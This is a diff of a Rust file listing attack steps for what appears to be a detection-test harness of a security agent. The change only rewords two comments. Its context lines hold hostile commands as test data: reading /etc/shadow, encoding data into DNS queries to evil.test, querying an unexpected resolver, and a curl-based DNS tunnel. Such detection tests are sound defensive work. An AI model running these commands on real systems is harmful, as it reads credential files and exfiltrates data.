@@ -3,8 +3,8 @@
 use super::SENSITIVE_READ;
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
-/// Steps undo their system changes but may leave temporary files for later steps. Steps that need a
-/// protected system directory run in a private mount or network namespace.
+/// A step that changes the system either undoes the change or makes it in a private mount or
+/// network namespace. Steps may leave temporary files for later steps.
 pub(super) const STEPS: &[AttackStep] = &[
     step("shadow", SENSITIVE_READ, "cat /etc/shadow > /dev/null"),
     step(
@@ -370,7 +370,8 @@ pub(super) const STEPS: &[AttackStep] = &[
     step("name-with-data", "Encoded data in a DNS query", "without_dns 'getent hosts $(echo a harmless secret | basenc --base16).evil.test'"),
     step("custom-resolver", "Unexpected DNS server queried", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
     step("dns-tunnel", "DNS tunnel", "without_dns 'seq 300 | base32 -w 32 | while read part; do curl -s http://$part.evil.test/; done'"),
-    // The agent polls for new indicator lists every two seconds.
+    // The step sleeps after installing its indicator list, because the agent polls for new lists
+    // only every two seconds.
     step(
         "listed-domain",
         "Threat indicator domain queried",
